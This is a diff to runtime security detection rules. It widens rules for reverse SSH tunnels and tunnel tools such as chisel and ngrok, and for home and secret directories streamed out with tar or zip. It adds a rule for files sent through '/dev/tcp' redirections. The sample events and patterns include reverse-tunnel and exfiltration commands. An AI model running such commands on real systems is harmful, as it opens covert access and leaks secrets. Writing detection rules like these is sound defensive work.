@@ -30,7 +30,7 @@
 # Processes whose connections to public addresses are checked. To use the rule as an allow list, replace the macro with
 # (in_container), or with (succeeded) for all processes, and define expected_outbound.
 - macro: watched_outbound
-  condition: (is_shell or proc.name in (offline_programs) or proc.exepath pmatch (scratch_directories) or (run_by_web_server and not proc.name in (web_servers)) or (run_by_database_server and not proc.name in (database_servers)))
+  condition: (is_shell or proc.name in (offline_programs) or proc.exepath pmatch (scratch_directories) or is_helper_of_web_server or (run_by_database_server and not proc.name in (database_servers)))
 
 - macro: expected_outbound
   condition: (never_true)
@@ -216,12 +216,14 @@
 
 - rule: Tunnel into the network opened
   desc: >
-    SSH was started with a reverse tunnel, a SOCKS proxy or a tunnel device, or a program in a temporary directory
-    opened such a device. Others can then reach the network behind the firewall.
+    SSH was started with a reverse tunnel, a SOCKS proxy or a tunnel device, a tool for tunnels was started outside of a
+    service, or a program in a temporary directory opened such a device. Others can then reach the network behind the
+    firewall.
     False positives: administrators and remote support. Add them to expected_tunnel.
     What to do: find out who owns the other end, and end the process.
   condition: >
     ((program_started and proc.name in (ssh, autossh) and proc.args regex '(.* )?-[46ACNTfgnqv]*[RDw] ?[][0-9*a-z.:]*[0-9].*')
+      or (program_started and proc.name in (chisel, frpc, ngrok, gost, gs-netcat, iodine, tmate, cloudflared) and (origin.kind in (login, job) or is_below_web_server))
       or (file_opened_to_write and fd.name = /dev/net/tun and proc.exepath pmatch (scratch_directories)))
     and not run_by_administration
     and not expected_tunnel
@@ -233,7 +235,9 @@
       - {evt.type: execve, proc.name: ssh, proc.args: '-fNR 2222:localhost:22 x@203.0.113.9'}
       - {evt.type: execve, proc.name: ssh, proc.args: '-D1080 host'}
       - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, fd.name: /dev/net/tun, proc.exepath: /tmp/x}
+      - {evt.type: execve, proc.name: chisel, proc.args: 'client 203.0.113.9 R:socks', origin.kind: login}
     quiet:
+      - {evt.type: execve, proc.name: cloudflared, proc.args: 'tunnel run', origin.kind: service}
       - {evt.type: execve, proc.name: ssh, proc.args: '-L 5432:db:5432 host'}
       - {evt.type: execve, proc.name: ssh, proc.args: 'host ls -R /srv'}
 
@@ -276,9 +280,10 @@
     False positives: backups that another host fetches over SSH. Add them to allowed_archive_stream.
     What to do: check the address of the login, and treat the secrets in the directory as known to its owner.
   condition: >
-    program_started and proc.name in (tar, cpio, zip) and origin.kind = login and proc.stdout.type in (pipe, unix, ipv4, ipv6)
-    and proc.args regex '(.* )?(-?[a-z]*c[a-z]*|--create)( .*)?' and not proc.args regex '(.* )?(-?[a-z]*f |--file[ =])[^-].*'
-    and (proc.args regex '.* ((/|-C / )(etc|root|home)|[^ ]*[.](ssh|aws|kube|gnupg))/?( .*)?' or proc.cwd in (/etc/, /root/.ssh/))
+    program_started and proc.name in (tar, zip) and origin.kind = login and proc.stdout.type in (pipe, unix, ipv4, ipv6)
+    and ((proc.name = zip and proc.args regex '(-[^ ]+ )*- .*')
+         or (proc.name = tar and proc.args regex '(.* )?(-?[a-z]*c[a-z]*|--create)( .*)?' and not proc.args regex '(.* )?(-?[a-z]*f |--file[ =])[^-].*'))
+    and (proc.args regex '.* ((/|-C / )(etc|root|home)|/home/[^/ ]+|/etc/ssh|[^ ]*[.](ssh|aws|kube|gnupg)[^ ]*)/?( .*)?' or proc.cwd in (/etc/, /root/.ssh/))
     and not run_by_administration and not is_backup_or_audit
     and not allowed_archive_stream
   output: Sensitive directory packed into a stream | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
@@ -287,5 +292,31 @@
   examples:
     fires:
       - {evt.type: execve, proc.name: tar, proc.args: czf - /etc, origin.kind: login, proc.stdout.type: pipe}
+      - {evt.type: execve, proc.name: zip, proc.args: '-r - /home/ann', origin.kind: login, proc.stdout.type: pipe}
     quiet:
       - {evt.type: execve, proc.name: tar, proc.args: czf /srv/etc.tgz /etc, origin.kind: login, proc.stdout.type: pipe}
+
+- macro: allowed_redirected_transfer
+  condition: (never_true)
+
+- rule: File sent through a redirection
+  desc: >
+    A tool that reads files was started with a connection as its output, as in "cat FILE >/dev/tcp/HOST/PORT". Data
+    leaves the host in this way without any transfer tool.
+    False positives: scripts that send a file to a printer or to a collector of metrics. Add them to
+    allowed_redirected_transfer.
+    What to do: note the remote address, and find the file in the command line.
+  condition: >
+    program_started and proc.stdout.type in (ipv4, ipv6) and proc.name in (cat, dd, tar, gzip, xz, zstd, base64, head, tail)
+    and ((proc.args != '' and not proc.args contains /dev/null) or (proc.stdin.type = file and not proc.stdin.name startswith /dev/))
+    and not is_started_by_socket and not run_by_administration and not is_backup_or_audit
+    and not allowed_redirected_transfer
+  output: File sent through a redirection | connection=%proc.stdout.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: WARNING
+  tags: [host, container, network, mitre_exfiltration, T1048.003]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: cat, proc.args: '/srv/shop.sql', proc.stdout.type: ipv4}
+    quiet:
+      - {evt.type: execve, proc.name: cat, proc.args: '', proc.stdin.type: file, proc.stdin.name: /dev/null, proc.stdout.type: ipv4}
+      - {evt.type: execve, proc.name: cat, proc.args: '/srv/shop.sql', proc.stdout.type: pipe}
